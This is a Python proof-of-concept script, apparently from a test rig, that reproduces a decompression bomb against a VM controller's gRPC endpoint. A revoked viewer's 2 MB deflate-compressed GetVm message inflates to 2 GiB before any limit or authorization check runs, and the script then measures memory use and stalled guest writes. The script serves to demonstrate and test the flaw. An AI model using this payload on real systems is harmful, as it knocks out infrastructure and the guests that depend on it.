"""A viewer's certificate that has been revoked still passes the TLS handshake. Its holder sends one GetVm of 2 MB, compressed
with gRPC's own "deflate". The controller inflates all 2 GiB of it before any limit or any check of the caller applies, on the
thread that also carries its hosts and its store. No guest's write is confirmed meanwhile. The 8 MiB that a message may have
would inflate to 8 GiB. With --control, the same 2 MB are sent as they are. Needs about 3 GiB of free memory."""

import contextlib
import struct
import sys
import time
import zlib

from rig.cluster import alive, finish
from rig.site_events import SMALL, Site
from rig.wire_tricks import Http2, MiB, Writer, status_of


def deflated_zeros(mebibytes):
    z = zlib.compressobj(9)
    first, other = (z.compress(bytes(MiB)) + z.flush(zlib.Z_FULL_FLUSH) for _ in range(2))
    return first + other * (mebibytes - 1) + b"\x03\x00" + struct.pack(">HH", mebibytes * MiB % 65521, 1)


def main():
    compressed = "--control" not in sys.argv
    with Site("--hosts", 2) as c:
        c.run("vm", "create", "db", "--on", "host-1", *SMALL)
        c.run("revoke", "viewer:local")
        controller, writer = c.program("controller-0")["pid"], Writer(c, "host-1", "db")
        time.sleep(2)
        before = status_of(controller, "VmHWM") >> 10
        print(f"before: the controller has used {before} MiB, and a guest's write waits {writer.worst()} s at most")
        message = deflated_zeros(2048)
        with contextlib.suppress(OSError):
            caller = Http2(c, "viewer-local")
            call = caller.open("/baton.v1.Baton/GetVm", **({"grpc_encoding": "deflate"} if compressed else {}))
            caller.send(call, message, compressed)
            caller.await_end(call, 60)
        time.sleep(2)
        after, waited = status_of(controller, "VmHWM") >> 10, writer.worst()
        print(f"after one message of {len(message) >> 10} KiB: it has used {after} MiB, and a write waited {waited} s")
        return not alive(controller) or after - before > 512


finish(main)
